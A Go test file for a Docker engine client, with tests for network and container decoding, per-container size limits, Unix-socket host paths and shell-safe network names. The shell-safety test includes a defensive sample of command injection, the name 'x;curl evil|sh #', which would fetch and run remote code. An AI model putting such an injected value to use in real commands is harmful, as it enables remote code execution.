package engine

import (
	"net"
	"net/http"
	"net/http/httptest"
	"net/netip"
	"path/filepath"
	"strings"
	"testing"

	"github.com/google/go-cmp/cmp"
	"github.com/google/go-cmp/cmp/cmpopts"
)

// serve starts a fake engine with a fixed response for each path. The tests' responses were recorded from Docker 28.5.2
// and shortened.
func serve(t *testing.T, answers map[string]string) string {
	t.Helper()
	return serveHandler(t, func(w http.ResponseWriter, r *http.Request) {
		body, ok := answers[r.URL.Path]
		if !ok || r.Method != http.MethodGet {
			http.Error(w, "no", http.StatusNotFound)
			return
		}
		_, _ = w.Write([]byte(body))
	})
}

// serveHandler starts a fake engine, and returns its socket.
func serveHandler(t *testing.T, handler http.HandlerFunc) string {
	t.Helper()
	socket := filepath.Join(t.TempDir(), "s")
	l, err := net.Listen("unix", socket)
	if err != nil {
		t.Fatal(err)
	}
	srv := httptest.NewUnstartedServer(handler)
	srv.Listener = l
	srv.Start()
	t.Cleanup(srv.Close)
	return socket
}

func TestEngineQueryDecodesNetworksAndContainers(t *testing.T) {
	e, err := NewClient(serve(t, map[string]string{
		"/version":  `{"Version":"28.5.2"}`,
		"/networks": `[{"Id":"n1","Name":"blue","Driver":"weft:latest","Scope":"local","Labels":{}}]`,
		"/containers/json": `[{"Id":"c1","Names":["/other/alias","/web"],"Labels":{"com.docker.compose.service":"shop"},` +
			`"State":"running","NetworkSettings":{"Networks":{"blue":
			{"NetworkID":"n1","EndpointID":"e1","IPAddress":"10.0.0.2","GlobalIPv6Address":""}}}},
			{"Id":"c2","Names":["/old"],"State":"exited","HostConfig":{"NetworkMode":"blue"},
			"NetworkSettings":{"Networks":{"blue":{"NetworkID":"n1","EndpointID":"","IPAddress":""}}}}]`,
		"/info":               `{"FirewallBackend":{"Driver":"iptables+firewalld"}}`,
		"/plugins":            `[{"Id":"p1","Name":"weft:latest","Enabled":true}]`,
		"/containers/c1/json": `{"State":{"Pid":42}}`,
	})).Query(t.Context())
	if err != nil {
		t.Fatal(err)
	}
	want := &Engine{
		Version: "28.5.2", Networks: []Network{{ID: "n1", Name: "blue", Driver: "weft:latest", Scope: "local"}},
		Containers: []Container{
			{
				ID: "c1", Name: "web", Service: "shop", State: ContainerState{Status: "running"},
				Endpoints: []Endpoint{{ID: "e1", Network: "n1", NetworkName: "blue", IPv4: netip.MustParseAddr("10.0.0.2")}},
			},
			{
				ID: "c2", Name: "old", State: ContainerState{Status: "exited"}, HostConfig: HostConfig{NetworkMode: "blue"},
				Endpoints: []Endpoint{{Network: "n1", NetworkName: "blue"}},
			},
		},
	}
	if diff := cmp.Diff(want, e, cmpopts.IgnoreUnexported(Engine{}), cmpopts.EquateComparable(netip.Addr{})); diff != "" {
		t.Errorf("(-want +got):\n%s", diff)
	}
	if pid, err := e.Process(t.Context(), "c1"); pid != 42 || err != nil {
		t.Errorf("process %d, %v", pid, err)
	}
	if by, err := e.Firewall(t.Context()); by != "iptables+firewalld" || err != nil {
		t.Errorf("firewall %q, %v", by, err)
	}
	if names, err := e.Drivers(t.Context()); len(names) != 1 || names["p1"] != "weft:latest" || err != nil {
		t.Errorf("drivers %q, %v", names, err)
	}
	if _, err := e.Process(t.Context(), "c9"); err == nil || !strings.Contains(err.Error(), "404") {
		t.Errorf("an unknown container: %v", err)
	}
	if _, err := NewClient(filepath.Join(t.TempDir(), "none")).Query(t.Context()); err == nil || strings.Contains(err.Error(), "http:") {
		t.Errorf("no engine: %v", err)
	}
}

// The size limit applies to each container, not to the list. If a container is too large, the error says so.
func TestSizeLimitAppliesToEachContainer(t *testing.T) {
	item := func(id string, size int) string {
		return `{"Id":"` + id + `","Labels":{"x":"` + strings.Repeat("x", size) + `"}}`
	}
	for last, want := range map[int]string{900_000: "", 3 << 20: "/containers/json?all=1: one item has more than 1 MB; look for large labels"} {
		e, err := fetchSnapshot(t.Context(), serve(t, map[string]string{
			"/version": `{}`, "/networks": `[]`, "/containers/json": "[" + item("c1", 900_000) + "," + item("c2", 900_000) + "," + item("c3", last) + "]",
		}), 1<<20)
		if want == "" && (err != nil || len(e.Containers) != 3 || e.Containers[2].ID != "c3") {
			t.Errorf("%+v, %v", e, err)
		}
		if want != "" && (err == nil || !strings.Contains(err.Error(), want)) {
			t.Errorf("too large: %v", err)
		}
	}
}

func TestPathAcceptsOnlyUnixDockerHost(t *testing.T) {
	for host, want := range map[string]string{"": Socket, "unix:///run/user/1/docker.sock": "/run/user/1/docker.sock", "tcp://192.0.2.1:2375": ""} {
		if got, err := Path(host); got != want || (err != nil) != (want == "") {
			t.Errorf("%q: %q, %v", host, got, err)
		}
	}
}

// Network names appear in suggested commands, so they must be safe in a shell.
func TestShellSafeNameReplacesUnsafeNamesWithID(t *testing.T) {
	for name, want := range map[string]string{"shop_default": "shop_default", "x;curl evil|sh #": "0123456789ab", "-f": "0123456789ab", "é": "0123456789ab"} {
		if got := shellSafeName(name, "0123456789abcdef"); got != want {
			t.Errorf("%q: %q, want %q", name, got, want)
		}
	}
}
